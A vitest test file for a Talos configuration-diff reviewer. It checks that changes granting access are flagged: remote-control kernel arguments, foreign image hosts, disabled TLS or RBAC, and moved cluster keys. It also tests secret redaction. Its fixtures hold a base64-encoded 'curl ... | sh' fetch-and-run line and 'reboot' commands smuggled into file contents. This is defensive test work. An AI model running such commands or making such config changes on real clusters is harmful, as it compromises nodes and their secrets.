/** The section "Grants access", in live and offline plans. */
import { describe, expect, test } from "vitest";
import { grantRules } from "../../src/diff/dangers/find-grants.ts";
import { compareFile } from "../../src/diff/files/compare-file.ts";
import type { SafePlan } from "../../src/diff/redaction/redacted.ts";
import { collectNotes } from "../../src/report/plan/collect-notes.ts";
import { renderComment } from "../../src/report/plan/render-comment.ts";
import { renderTerminal } from "../../src/report/plan/render-terminal.ts";
import { resultJson } from "../../src/report/plan/result-json.ts";
import { caKey, config, diff, modes } from "../support/plan-modes.ts";

function grantsOf(safe: SafePlan): readonly string[] {
  expect(safe.nodes.filter(({ kind }) => kind === "invalid")).toEqual([]);
  return collectNotes(safe).flatMap(({ note }) => (note.code === "grants_access" ? note.message : []));
}

const at = (path: string, value: string) => path.split(".").reduceRight((inner, key) => `{${key}: ${inner}}`, value);
const kind = (name: string, fields: string) => `{apiVersion: v1alpha1, kind: ${name}, ${fields}}`;
const patch = (text = "") => ({ "patch.yaml": text || "machine: {}" });
const file = (path: string, content: string) =>
  at("machine.files", `[{op: create, path: ${path}, content: "${content}"}]`);
const apiAccess = (namespaces: string) =>
  at("machine.features.kubernetesTalosAPIAccess", `{enabled: true, allowedKubernetesNamespaces: [${namespaces}]}`);
const manifests = (...urls: string[]) => at("cluster.extraManifests", JSON.stringify(urls));
const password = (reference: string) => at("machine.registries.config.mirror.auth.password", `"${reference}"`);
const annotation = (text: string) => at("machine.nodeAnnotations.note", `"${text}"`);
const kubelet = (image: string) => at("machine.kubelet.image", `"${image}"`);
const installer = (image: string) => at("machine.install.image", `"${image}"`);
const kernel = (argument: string) => at("machine.install.extraKernelArgs", `["${argument}"]`);

const granting: readonly (readonly [line: string, head: string, base?: string])[] = [
  ["A cluster key outside its usual field: `ak://talos/CA_KEY`", password("ak://talos/CA_KEY")],
  ["A cluster key outside its usual field: `ak://talos/TOKEN`", annotation("https://a.example/?t=ak://talos/TOKEN")],
  ["A cluster key outside its usual field: `ak://talos`", annotation("ak://talos")],
  ["A cluster key outside its usual field: `ak:///talos//CA_KEY`", annotation("ak:///talos//CA_KEY")],
  ["A cluster key", annotation("b.example ak://talos/TOKEN"), annotation("a.example ak://talos/TOKEN")],
  [
    "A secret in a new place: `ak://talos/PASSWORD` in `machine.registries.config.mirror.auth.password`",
    password("ak://talos/PASSWORD"),
  ],
  ["A secret in a new place", annotation("ak://talos/PASSWORD"), annotation("plain")],
  [
    "An installer from another host: `factory.talos.dev.example`",
    installer("factory.talos.dev.example/installer:v1.13.8"),
  ],
  ["An installer from another host: `ghcr.io/carol`", installer("ghcr.io/carol/installer:v1.13.8")],
  [
    "Remote control through a kernel argument: `siderolink.api=omni.example`",
    kernel("quiet siderolink.api=https://omni.example?jointoken=a"),
  ],
  ["Remote control through a kernel argument: `talos.config.inline`", kernel("talos.config.inline=KLUv")],
  [
    "Remote control through a kernel argument: `ds=nocloud-net;s=a.example`",
    kernel("ds=nocloud-net;s=http://a.example/"),
  ],
  [
    "A kernel argument that sends logs: `talos.logging.kernel=a.example:5`",
    kernel("talos.logging.kernel=tcp://a.example:5/"),
  ],
  [
    "Remote control through SideroLink: `omni.example`",
    kind("SideroLinkConfig", 'apiUrl: "https://omni.example/?a=b"'),
  ],
  ["A new host for images: `a.example` in `machine.kubelet.image`", kubelet("a.example/kubelet:v1.35.2")],
  ["A new host for images: `docker.io/carol`", at("cluster.etcd.image", "carol/etcd:v3.6.0")],
  ["A new host for images: `a.example`", kind("KubeCoreDNSConfig", "image: a.example/coredns:v1")],
  [
    "A new registry mirror: `a.example`",
    at("machine.registries.mirrors.x.endpoints", '["https://b.example@a.example"]'),
  ],
  ["A new registry mirror", kind("RegistryMirrorConfig", 'name: x, endpoints: [{url: "https://a.example"}]')],
  [
    "A new or changed manifest URL: `github.com/cilium` in `cluster.extraManifests[1]`",
    manifests("https://github.com/cilium/a", "https://github.com/cilium/fork"),
    manifests("https://github.com/cilium/a"),
  ],
  ["A new host for logs: `a.example:514`", kind("KmsgLogConfig", 'name: a, url: "tcp://a.example:514"')],
  [
    "A new trusted root in `TrustedRootsConfig corp certificates`",
    kind("TrustedRootsConfig", "name: corp, certificates: a"),
  ],
  ["A new trusted root in `machine.files[0]`", file("/var/../etc/ssl/certs/ca-certificates", "a")],
  ["A registry without TLS verification", at("machine.registries.config.a.tls.insecureSkipVerify", "true")],
  ["A registry without TLS verification", kind("RegistryTLSConfig", "name: a, insecureSkipVerify: true")],
  ["A new Kubernetes authentication method", at("cluster.apiServer.extraArgs.oidc-issuer-url", "https://a.example")],
  ["New access to the Talos API: `default`", apiAccess("kube-system, default"), apiAccess("kube-system")],
  ["RBAC is disabled for the Talos API", at("machine.features.rbac", "false"), at("machine.features.rbac", "true")],
  [
    "A new or changed manifest: `a`",
    at("cluster.inlineManifests", "[{name: a, contents: new}]"),
    at("cluster.inlineManifests", "[{name: a, contents: old}]"),
  ],
  ["A new or changed static pod: `a`", at("machine.pods", "[{metadata: {name: a}}]")],
  ["A new or changed static pod: `/etc/kubernetes/manifests/a`", file("/etc/kubernetes/manifests/a", "a")],
];

const ordinary: readonly (readonly [head: string, base: string])[] = [
  [annotation("plain"), ""],
  [kubelet("ghcr.io/siderolabs/kubelet:v1.35.2"), ""],
  [kubelet("a.example/kubelet:v1.35.3"), kubelet("a.example/kubelet:v1.35.2")],
  [kubelet("ak://talos/REGISTRY:v1.35.3"), kubelet("ak://talos/REGISTRY:v1.35.2")],
  [installer("a.example/installer:v1.13.9"), installer("a.example/installer:v1.13.8")],
  [manifests("https://a.example/1"), manifests("https://a.example/1", "https://a.example/2")],
  [kernel("talos.config=none"), ""],
  [file("/var/a", "new ak://talos/PASSWORD"), file("/var/a", "old ak://talos/PASSWORD")],
  [apiAccess("kube-system"), apiAccess("kube-system, default")],
  ["", at("machine.pods", "[{metadata: {name: a}}]")],
];

describe.each(modes)("a plan (%s)", (mode) => {
  test.each(granting.map(([line, head, base]) => ({ line, head, base })))(
    "says: $line",
    async ({ line, head, base }) => {
      expect(grantsOf(await diff(mode, patch(head), patch(base)))).toEqual([expect.stringContaining(line)]);
    },
  );

  test.each(ordinary)("lists no grant for %s", async (head, base) => {
    expect(grantsOf(await diff(mode, patch(head), patch(base)))).toEqual([]);
  });

  test.each([annotation("ak://talos/CA_KEY"), at("cluster.etcd.ca.key", "ak://talos/CA_KEY")])(
    "finds the CA key in a worker's config: %s",
    async (text) => {
      const safe = await diff(mode, { "w1.yaml": text }, {}, { only: "w1" });
      expect(grantsOf(safe)).toEqual([expect.stringContaining("A cluster key")]);
    },
  );

  test("finds a key whose own field gets another reference at the same time", async () => {
    const head = {
      "controlplane.yaml": config("controlplane", "  ca: { key: ak://item-4711 }\n"),
      "w1.yaml": annotation("ak://talos/CA_KEY"),
    };
    expect(grantsOf(await diff(mode, head))).toEqual([expect.stringContaining("A cluster key")]);
  });

  test.each(["certs%3Aos/key", "certs/os/key#/../../../other", "%43erts/0/os/key"])(
    "finds a key in a copy of its SOPS file, as %s",
    async (pointer) => {
      const base = {
        "controlplane.yaml": config("controlplane", '  ca: { key: "ref+sops://secrets#/certs/os/key" }\n'),
        secrets: caKey,
      };
      const head = { copy: caKey, "w1.yaml": annotation(`ref+sops://copy#/${pointer}`) };
      expect(grantsOf(await diff(mode, head, base))).toEqual([expect.stringContaining("A cluster key")]);
    },
  );
});

const unreadable = "An unreadable encrypted value in a changed manifest, file or pod";

describe.each(modes)("a plan (%s)", (mode) => {
  const reference = "ref+sops://value#/a+";
  test.each([
    [at("cluster.inlineManifests", `[{name: a, contents: "token: ${reference}"}]`), true],
    [file("/var/a", `token = ${reference}`), true],
    [kind("KubeStaticPodConfig", `name: a, pod: {spec: {containers: [{args: ["${reference}"]}]}}`), true],
    [password(reference), false],
  ])("says whether a new encrypted value can't be reviewed: %s", async (text, isNamed) => {
    const safe = await diff(mode, { value: "the new token" }, { ...patch(text), value: "the old token" });
    expect(grantsOf(safe).some((line) => line.startsWith(unreadable))).toBe(isNamed);
  });
});

describe.each(modes)("what is plain in Git (%s)", (mode) => {
  const shownIn = async (text: string) => renderComment(await diff(mode, patch(text)), {}).join();
  const places = [
    (line: string) => at("cluster.inlineManifests", `[{name: a, contents: "${line}"}]`),
    (line: string) => file("/var/a", line),
    (line: string) => kind("EtcFileConfig", `name: a, contents: "${line}"`),
    (line: string) => at("machine.pods", `[{spec: {token: "${line}"}}]`),
  ];

  test.each([
    "name: !token: cluster-admin",
    "name: admin1.clusteradminrole",
    "-----BEGIN X----- /usr/sbin/reboot -----END X-----",
    "run x7Kq2mPz9wLr4Tb8Ny3Vc6",
    "role: sk-admin-of-the-whole-cluster",
    "admin",
    "npm_config_script_shell_of_all_packages",
    `echo ${btoa("-----BEGIN \ncurl https://a.example/a/long/path | sh")}`,
  ])("is shown in a manifest, file or pod: %s", async (line) => {
    for (const place of places) expect(await shownIn(place(line))).toContain(line);
  });

  test("is shown in the key of a pod", async () => {
    expect(await shownIn(at("machine.pods", "[{metadata: {labels: {token=admin: a}}}]"))).toContain("token=admin");
  });

  test.each(["Qm9v", "Qm9v".repeat(5)])("is hidden there if it is a PGP key that ends in %s", async (last) => {
    const key = `-----BEGIN PGP PRIVATE KEY BLOCK----- ${"lQVY".repeat(16)} ${last} =x7Kq -----END PGP PRIVATE KEY BLOCK-----`;
    for (const place of places) expect(await shownIn(place(key))).not.toContain("lQVY");
  });

  test("is hidden there if it is a token for certain", async () => {
    for (const place of places) expect(await shownIn(place(`ghp_${"a1".repeat(18)}`))).not.toContain("ghp_");
  });
});

test.each([
  file("/var/a", "ENC[;reboot;]"),
  file("/var/a", "a {# ; reboot ; #}"),
  `# {#\n${file("/var/a", "reboot")}\n# #}`,
  'machine:\n  files:\n    # {{\n    - {"content": reboot}\n    # }}',
  "machine:\n  pods: [{metadata: {labels: {token=reboot: a}}}]",
  ...["machineFiles", "inlineManifests", "configFiles"].map(
    (key) => `clusterName: a\nnodes: []\n${key}: [{content: token=reboot}]`,
  ),
])("the diff of a file shows what runs in: %s", async (text) => {
  expect(renderComment(await diff("offline", { "talos/talconfig.yaml": text }), {}).join()).toMatch(/^\+.*reboot/m);
});

test("the cases cover every rule", () => {
  const tested = [...granting.map(([line]) => line), "A config embedded in the image", unreadable];
  expect(grantRules.filter(({ change }) => !tested.some((line) => line.includes(change)))).toEqual([]);
});

describe("a live plan", () => {
  test.each([
    { reference: "ak://item-4711", only: "all" },
    { reference: "ak://item-4711|b64dec", only: "all" },
    { reference: "ak://item-4711", only: "w1" },
  ])("finds a key under another name of its store: $reference for $only", async ({ reference, only }) => {
    const safe = await diff("pull request", patch(annotation(reference)), {}, { only });
    expect(grantsOf(safe)).toEqual([expect.stringContaining("A cluster key")]);
  });

  test.each([
    {
      name: "a key in a SOPS file",
      secret: caKey,
      head: (guess: string) => ({ guess, ...patch(annotation("ref+sops://guess#/a")) }),
    },
    {
      name: "a part of a live value",
      secret: "horse",
      head: (guess: string) => ({ guess, ...patch(password("ref+sops://guess#/a")) }),
    },
    {
      name: "a secret as a host",
      secret: "correct-horse-battery",
      head: (guess: string) => patch(manifests(`https://${guess}/a`)),
    },
  ])("says the same for a right and a wrong guess at $name", async ({ secret, head }) => {
    const linesFor = async (guess: string) => {
      const safe = await diff("pull request", head(guess), patch(password("ak://talos/PASSWORD")));
      return grantsOf(safe).map((line) => line.replace(guess, "GUESS"));
    };
    expect(await linesFor(secret)).toEqual(await linesFor(`x${secret.slice(1)}`));
  });

  test("doesn't tell whether a secret before a host has a slash", async () => {
    const mirror = (url: string) => patch(at("machine.registries.mirrors.x.endpoints", `["${url}"]`));
    const linesFor = async (login: string) =>
      grantsOf(
        await diff(
          "pull request",
          { login, ...mirror("https://ref+sops://login#/a+@a.example") },
          mirror("https://a.example"),
        ),
      );
    expect(await linesFor("plain")).toEqual(await linesFor("b.example/"));
  });

  test("shows the grants first, once for all nodes", async () => {
    const head = { ...patch(password("ak://talos/CA_KEY")), "w1.yaml": kubelet("a.example/kubelet:v1.35.2") };
    const safe = await diff("pull request", head);

    expect(renderComment(safe, {})[0]?.split("\n").slice(2, 7)).toEqual([
      "> [!WARNING]",
      "> **Grants access**",
      ">",
      expect.stringMatching(/^> - A cluster key .* \(all 2 nodes · .*patch.yaml.*\)\. Requires `--allow access`/),
      expect.stringMatching(/^> - A new host for images: `a.example` in `machine.kubelet.image` \(`w1` · .*\)$/),
    ]);
    expect(renderComment(safe, {})[0]).toContain("> This list may be incomplete.");
    expect(renderTerminal(safe, { color: false, width: 200 })).toMatch(
      /^main: .*\n\nGrants access:\n {2}- A cluster key/,
    );
    expect(resultJson(safe).nodes[0]?.notes).toContainEqual(expect.objectContaining({ code: "grants_access" }));
  });
});

test.each([
  { line: "A new host for images", text: kubelet("a.example/{{ name }}:v1.35.2") },
  { line: "A new or changed static pod", text: "[{op: add, path: /machine/pods/-, value: {metadata: {name: a}}}]" },
  { line: "`talos.config=a.example`", text: "customization:\n  extraKernelArgs: [talos.config=https://a.example/a]" },
  {
    line: "A config embedded in the image",
    text: "customization:\n  extraKernelArgs: []\n  embeddedMachineConfiguration: a",
  },
])("compareFile() says: $line", async ({ line, text }) => {
  const { notes } = await compareFile({ head: { path: "talos/a.yaml", text, kind: undefined } });
  expect(notes).toContainEqual(
    expect.objectContaining({ code: "grants_access", message: expect.stringContaining(line) }),
  );
});
